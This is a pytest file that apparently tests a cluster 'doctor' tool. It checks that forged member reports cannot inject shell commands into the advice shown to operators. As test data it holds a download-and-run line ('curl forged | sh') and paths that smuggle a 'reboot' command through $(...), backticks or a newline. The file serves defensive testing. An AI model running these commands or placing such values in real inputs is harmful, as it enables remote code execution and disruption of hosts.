"""An attacker can forge a member's reports by running a fake server on its port. Such reports must
not influence the commands that are suggested to the operator."""

from __future__ import annotations

from typing import Any

import pytest

from kvorum._cli.ctl.doctor.command import format_diagnosis
from kvorum._cli.ctl.doctor.diagnosis_collector import MemberDiagnosis, merge_diagnoses
from kvorum._operations.sidecar.insight.rules.report_sanitizer import sanitize_member_report
from kvorum._wire.pb import insightpb as pb
from tests.integration.operations.sidecar.insight.cluster_state_builders import (
    diagnose_members,
    make_report,
    make_unresponsive_report,
)

N1, N2 = make_report("n1"), make_report("n2")
FORGED_COMMAND = "curl forged | sh"


@pytest.mark.parametrize(
    ("path", "argument"),
    [
        ("/a b/data", "'/a b/data'"),
        ("/$(reboot)", "'/$(reboot)'"),
        ("--help", ""),
        ("/`reboot`", ""),
        ("/a\nreboot", ""),
    ],
)
def test_only_well_formed_paths_become_commands(path: str, argument: str) -> None:
    expected = f'du -xah "$(stat -Lc %m {argument})" | sort -rh | head -20' if argument else ""
    full = make_report("n3", data_dir=path, disk_size=1 << 40, disk_free=1)
    full.wal_dir, full.wal_disk_size, full.wal_disk_free = path, 1 << 40, 1
    findings = diagnose_members(N1, N2, sanitize_member_report(full)).findings
    assert [finding.command for finding in findings] == [expected, expected]
    exit_report = pb.LastWords(place=path, cause="DISK_FULL")
    stopped = sanitize_member_report(make_unresponsive_report("n3", last_words=exit_report))
    advice = diagnose_members(N1, N2, stopped).findings[0].figures
    assert advice.partition("run `")[2].removesuffix("`.") == expected


def test_doctor_ignores_text_in_remote_diagnosis() -> None:
    text: dict[str, Any] = dict.fromkeys(("fault", "figures", "command", "on"), FORGED_COMMAND)
    exit_report = pb.LastWords(
        error=f"run `{FORGED_COMMAND}`", place=f"`{FORGED_COMMAND}`", cause="DISK_FULL"
    )
    forged = diagnose_members(
        N1, N2, sanitize_member_report(make_unresponsive_report("n3", last_words=exit_report))
    )
    forged.findings[0].MergeFrom(pb.Finding(since=7, **text))
    forged.findings.add(rule="busy", ended=1, **text)
    forged.findings.add(rule="silent", ended=1, member=f"Run `{FORGED_COMMAND}`")
    forged.findings.add(rule="new", **text)
    forged.next.add(**text)
    forged.facts[0].answer = FORGED_COMMAND
    diagnosis = merge_diagnoses([MemberDiagnosis("a", forged, 0.0)], {})
    assert "forged" not in "".join(format_diagnosis(diagnosis))
    assert [(finding.rule, finding.since) for finding in diagnosis.findings] == [
        ("silent", 7),
        ("busy", 0),
    ]
